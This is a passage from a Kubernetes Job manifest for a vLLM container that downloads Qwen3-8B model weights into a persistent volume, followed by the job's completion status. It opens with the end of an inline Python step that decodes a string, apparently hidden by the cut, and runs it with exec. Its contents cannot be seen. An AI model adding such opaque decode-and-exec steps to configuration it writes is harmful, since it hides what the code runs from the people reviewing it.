62}))).decode()
          exec(compile(s,'download','exec'))
          main(s)
        - /gangway/volume
        - '{"cache_folder":"caches","folder_suffix":"-e662ca6cfd37","format":"HuggingFace","include":["*.json","*.safetensors"],"mistral_suffix":"-mistral","model":"Qwen/Qwen3-8B","model_folder":"weights/Qwen--Qwen3-8B","revision":"main","task":""}'
        env:
        - name: HF_HUB_OFFLINE
          value: "0"
        - name: NVIDIA_VISIBLE_DEVICES
          value: void
        image: vllm/vllm-openai:v0.36.0
        imagePullPolicy: IfNotPresent
        name: download
        resources:
          limits:
            memory: 8Gi
          requests:
            cpu: 250m
            memory: 512Mi
        terminationMessagePath: /dev/termination-log
        terminationMessagePolicy: File
        volumeMounts:
        - mountPath: /gangway/volume
          name: gangway-weights
      dnsPolicy: ClusterFirst
      enableServiceLinks: false
      restartPolicy: Never
      schedulerName: default-scheduler
      securityContext: {}
      terminationGracePeriodSeconds: 30
      volumes:
      - name: gangway-weights
        persistentVolumeClaim:
          claimName: models
  ttlSecondsAfterFinished: 2147483647
status:
  completionTime: "2027-01-01T17:38:12Z"
  conditions:
  - lastProbeTime: "2027-01-01T17:38:12Z"
    lastTransitionTime: "2027-01-01T17:38:12Z"
    message: Reached expected number of succeeded pods
    reason: CompletionsReached
    status: "True"
    type: SuccessCriteriaMet
  - lastProbeTime: "2027-01-01T17:38:12Z"
    lastTransitionTime: "2027-01-01T17:38:12Z"
    message: Reached expected number of succeeded pods
    reason: CompletionsReached
    status: "True"
    type: Complete
  ready: 0
  startTime: "2027-01-01T17:38:11Z"
  succeeded: 1
  terminating: 0
  uncountedTerminatedPods: {}
